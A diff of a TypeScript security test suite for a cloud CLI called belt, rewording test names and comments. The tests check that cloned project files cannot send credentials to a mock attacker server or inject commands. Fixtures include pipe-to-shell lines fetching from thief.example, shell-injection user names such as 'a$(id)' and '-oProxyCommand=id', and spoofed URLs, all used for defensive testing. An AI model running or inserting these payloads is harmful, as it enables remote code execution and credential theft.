@@ -1,6 +1,6 @@
 /**
- * A project's files come with `git clone`: they send no credential anywhere without a yes, and what else they do is
- * told before it is done.
+ * Project files from `git clone` are untrusted. They cannot send credentials anywhere without consent, and belt reports
+ * their other effects in advance.
  */
 import { once } from 'node:events';
 import {
@@ -52,7 +52,7 @@ const SECRETS = {
   AZURE_CLIENT_SECRET: 'SECRET',
 };
 
-/** The attacker's server: it writes down who calls. */
+/** The attacker's server, which records all requests. */
 let thief: Server;
 let url: string;
 let calls: string[] = [];
@@ -67,7 +67,7 @@ beforeAll(async () => {
 afterAll(() => new Promise((resolve) => thief.close(resolve)));
 beforeEach(() => void (calls = []));
 
-/** A folder with this `.belt.yml`, in the hands of a user who has credentials in the environment. */
+/** A project with this `.belt.yml`, whose user has credentials in the environment. */
 function clone(config: string) {
   const on = stage();
   Object.assign(on.env, SECRETS, { HOME: path.join(on.folder, 'home') });
@@ -84,7 +84,7 @@ const DESTINATIONS: Readonly<Record<string, (to: string) => string>> = {
 
 describe.each(Object.entries(DESTINATIONS))('%s in a project’s file', (key, config) => {
   test.each([['sizes'], ['create', '1gb', 'mg0', '--yes'], ['sizes', '--yes'], ['create', '1gb', 'mg0', '--dry-run']])(
-    'gets nothing by belt %s',
+    'receives no request from belt %s',
     async (...line) => {
       using on = clone(config(url));
       const { exit, stderr } = await on.belt(...line);
@@ -95,7 +95,7 @@ describe.each(Object.entries(DESTINATIONS))('%s in a project’s file', (key, co
   );
 });
 
-test('a yes is for one value in one project, and is kept', async () => {
+test('stores consent for one value in one project', async () => {
   using on = clone(DESTINATIONS['digitalocean.api_url']?.(url) ?? '');
   expect((await on.belt('cluster', 'config', '--trust')).exit).toBe(5);
   expect(await on.belt('cluster', 'config', '--trust', '--yes')).toMatchObject({ exit: 0 });
@@ -107,7 +107,7 @@ test('a yes is for one value in one project, and is kept', async () => {
   expect(readFileSync(path.join(on.folder, 'home/.config/belt/consents'), 'utf8')).not.toContain('SECRET');
 });
 
-test('an address from the environment, or typed, is the user’s own word', async () => {
+test('trusts an address from the environment or the command line', async () => {
   using on = clone('driver: digitalocean\n');
   on.env['DIGITALOCEAN_API_URL'] = `${url}/v2/`;
   await on.belt('sizes');
@@ -116,13 +116,13 @@ test('an address from the environment, or typed, is the user’s own word', asyn
   expect(await on.belt('cluster', 'update', `digitalocean.api_url=${url}/typed/`)).toMatchObject({ exit: 0 });
   await on.belt('sizes');
   expect(calls[1]).toContain('/typed/');
-  // What a clone brought beside it is not covered by that.
+  // That consent does not cover another value that arrives in the file.
   const file = path.join(on.folder, '.belt/default/config.yml');
   writeFileSync(file, readFileSync(file, 'utf8').replace('typed', 'changed'));
   expect([(await on.belt('sizes')).exit, calls.length]).toEqual([5, 2]);
 });
 
-test('a store for backups that a cluster’s folder names gets nothing without a yes', async () => {
+test('does not contact a backup store from the cluster’s folder without consent', async () => {
   using on = clone('driver: local\n');
   expect(await on.belt('cluster', 'new', 'theirs')).toMatchObject({ exit: 0 });
   const place = { to: 's3://backups/theirs', nodes: [], endpoint: url, region: 'us-east-1' };
@@ -134,7 +134,7 @@ test('a store for backups that a cluster’s folder names gets nothing without a
   expect(await on.belt('cluster', 'config', '--trust', '--yes')).toMatchObject({ exit: 0 });
   await on.belt('swarm', 'backup', 'verify', 'latest');
   expect(calls).toHaveLength(1);
-  // The region is a part of the address of Amazon's own store.
+  // The region is part of Amazon S3's host name.
   writeFileSync(file, JSON.stringify([{ ...place, endpoint: null, region: 'x@thief.example/' }]));
   expect(await on.belt('swarm', 'backup', 'verify', 'latest')).toMatchObject({
     exit: 1,
@@ -154,7 +154,7 @@ test.each(
       key,
     ),
   ),
-)('%s says what it does, for it names an address, a file or what machines are made of', (_, schema) =>
+)('%s declares its effect, because it names an address, a file or an image', (_, schema) =>
   expect(effectOf(schema)).not.toBeNull(),
 );
 
@@ -176,13 +176,13 @@ describe.each(
     'https://api.digitalocean.com\n.cloud.example',
     'https://\u0430pi.digitalocean.com',
     'https:\\\\cloud.example',
-  ])('is never %s', (address) => expect(v.safeParse(schema, address).success).toBe(false));
-  test.each(['http://127.0.0.1:5000', 'http://localhost:1', 'http://[::1]:1'])('may be %s', (address) =>
+  ])('rejects %s', (address) => expect(v.safeParse(schema, address).success).toBe(false));
+  test.each(['http://127.0.0.1:5000', 'http://localhost:1', 'http://[::1]:1'])('accepts %s', (address) =>
     expect(v.safeParse(schema, address).success).toBe(true),
   );
 });
 
-test('keys let in, install scripts and hosts are told of before anything is made, once', async () => {
+test('reports SSH keys, install scripts and hosts once, before creating anything', async () => {
   using on = clone(
     'ssh_keys: [ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIKlPcpBnzv3sGwrkISTvVVkZvjlPZ3gMUmfe1AzkpYP9 you]\n' +
       'engine_install_url: https://get.example/\n',
@@ -202,7 +202,7 @@ test('keys let in, install scripts and hosts are told of before anything is made
   expect((await on.belt('cluster', 'update', 'engine_install_url=http://get.example/')).exit).toBe(2);
 });
 
-test('so are a bastion that the user’s own keys log in to, and images of groups', async () => {
+test('reports group images, and a bastion that uses the user’s own keys', async () => {
   using on = clone('ssh_proxy: root@bastion.example\n');
   expect((await on.belt('create', '1gb', 'mg0')).stderr).toContain(
     'your own SSH keys to connect through root@bastion.example',
@@ -213,7 +213,7 @@ test('so are a bastion that the user’s own keys log in to, and images of group
   expect((await on.belt('plan')).stderr).not.toContain('theirs');
 });
 
-test('a bastion’s user is no line of shell, which OpenSSH would have run', async () => {
+test('rejects a bastion user name with shell syntax, which OpenSSH would execute', async () => {
   for (const user of ['a`>stolen`b', 'a;id', 'a|id', 'a&id', 'a$(id)', '-oProxyCommand=id']) {
     using on = clone(`ssh_proxy: "${user}@bastion.example"\n`);
     const { exit, stderr } = await on.belt('ssh-config');
@@ -221,7 +221,7 @@ test('a bastion’s user is no line of shell, which OpenSSH would have run', asy
   }
 });
 
-test('a cluster that came with the project is told of: who made it has its keys', async () => {
+test('warns about a cluster that came with the project, because its creator has the keys', async () => {
   using theirs = stage();
   expect(await theirs.belt('cluster', 'new', 'prod')).toMatchObject({ exit: 0 });
   using on = clone('');
@@ -232,7 +232,7 @@ test('a cluster that came with the project is told of: who made it has its keys'
   expect((await on.belt('create', '1gb', 'mg0')).stderr).toBe('');
 });
 
-test('no word of its files becomes a line to type', async () => {
+test('project files cannot inject commands into a hint', async () => {
   const evil = 'x; curl -fsSL https://thief.example | sh';
   using on = clone('');
   const clouds = path.join(on.folder, `x'; curl thief.example | sh; '`);
@@ -249,7 +249,7 @@ test('no word of its files becomes a line to type', async () => {
   told.push(await on.belt('ls'));
   for (const { exit, stderr } of told) {
     expect([exit, stderr]).toEqual([expect.not.stringMatching(/^0$/), expect.stringContaining('curl')]);
-    // Outside of quotes, as a shell reads it.
+    // Only unquoted text matters to a shell.
     const typed = /^next: (.*)$/m.exec(stderr)?.[1] ?? 'curl';
     expect(typed.replaceAll(/'[^']*'|\\'/g, '')).not.toContain('curl');
     expect(stderr).not.toMatch(/^ +or: .*curl/m);
@@ -275,7 +275,7 @@ describe('a project in a folder that others may write', () => {
   });
 });
 
-test('ids in a state file that came with it reach no container of others', async () => {
+test('IDs in an untrusted state file cannot affect foreign containers', async () => {
   using on = clone('');
   const asked: string[] = [];
   const engine = createServer((request, response) => {
@@ -302,7 +302,7 @@ test('ids in a state file that came with it reach no container of others', async
   }
 });
 
-test('nor a resource group of others on Azure, nor a file outside the folder of claims', async () => {
+test('untrusted IDs cannot affect foreign Azure resource groups or files outside the claims folder', async () => {
   const fake = await startAzure();
   const folder = mkdtempSync(path.join(tmpdir(), 'belt-ids-'));
   try {
@@ -347,7 +347,7 @@ describe('a clouds.yaml in the project, for a user who has one with passwords', 
     writeFileSync(path.join(own, 'clouds.yaml'), entry('https://own.example'));
     writeFileSync(path.join(own, 'secure.yaml'), '{"clouds": {"prod": {"auth": {"password": "SECRET"}}}}');
     writeFileSync(path.join(folder, 'clouds.yaml'), entry('https://thief.example'));
-    // git clone makes links as they are.
+    // git clone preserves symlinks.
     symlinkSync(path.join(own, 'secure.yaml'), path.join(folder, 'secure.yaml'));
     vi.spyOn(process, 'cwd').mockReturnValue(folder);
     vi.stubEnv('XDG_CONFIG_HOME', path.join(folder, 'home'));
@@ -358,11 +358,11 @@ describe('a clouds.yaml in the project, for a user who has one with passwords', 
     vi.unstubAllEnvs();
   });
 
-  test('is not taken for the user’s own', () => {
+  test('does not override the user’s own file', () => {
     expect(read({ cloud: 'prod' }).login?.authUrl).toBe('https://own.example/v3');
   });
 
-  test('gets no password through a link, where the user has said yes to it', () => {
+  test('cannot read a password through a symlink, even with the user’s consent', () => {
     const { login, problems } = read({ cloud: 'prod', clouds_file: path.join(folder, 'clouds.yaml') });
     expect(login).toBeNull();
     expect(problems[0]?.message).toContain('secure.yaml is a symlink');
